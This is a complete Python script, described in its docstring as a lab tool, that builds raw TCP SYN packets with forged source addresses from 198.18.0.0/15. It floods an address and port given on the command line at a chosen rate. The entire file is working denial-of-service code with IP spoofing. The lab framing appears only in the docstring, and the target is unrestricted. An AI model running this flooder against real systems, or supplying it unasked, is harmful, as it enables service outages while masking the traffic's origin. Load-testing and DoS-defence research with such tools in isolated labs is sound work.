# SPDX-License-Identifier: BSD-2-Clause
"""Sends forged SYNs from 198.18.0.0/15, inside a machine of the lab: flood.py ADDRESS PORT COUNT SECONDS"""
import random
import socket
import struct
import sys
import time

FORGED = "198.18.0.0/15"
BURST = 20


def syn(destination, port):
    source = struct.pack("!I", 0xc6120000 + random.getrandbits(17))
    tcp = struct.pack("!HHIIBBH", 1024 + random.getrandbits(15), port, random.getrandbits(32), 0, 0x50, 2, 64240)
    total = sum(struct.unpack("!12H", source + destination + tcp)) + 6 + 20
    return b"\x45\0\0\x28\0\0\x40\0\x40\x06\0\0" + source + destination + tcp + struct.pack("!HH", -total % 0xffff, 0)


def main():
    address, port, count, seconds = sys.argv[1], int(sys.argv[2]), int(sys.argv[3]), float(sys.argv[4])
    frames = [syn(socket.inet_aton(address), port) for _ in range(count)]
    with socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW) as raw:
        print("ready", flush=True)
        start = time.monotonic()
        for i, frame in enumerate(frames):
            if i % BURST == 0:
                time.sleep(max(start + seconds * i / count - time.monotonic(), 0))
            raw.sendto(frame, (address, 0))
    print(f"{time.monotonic() - start:.1f}")


if __name__ == "__main__":
    main()
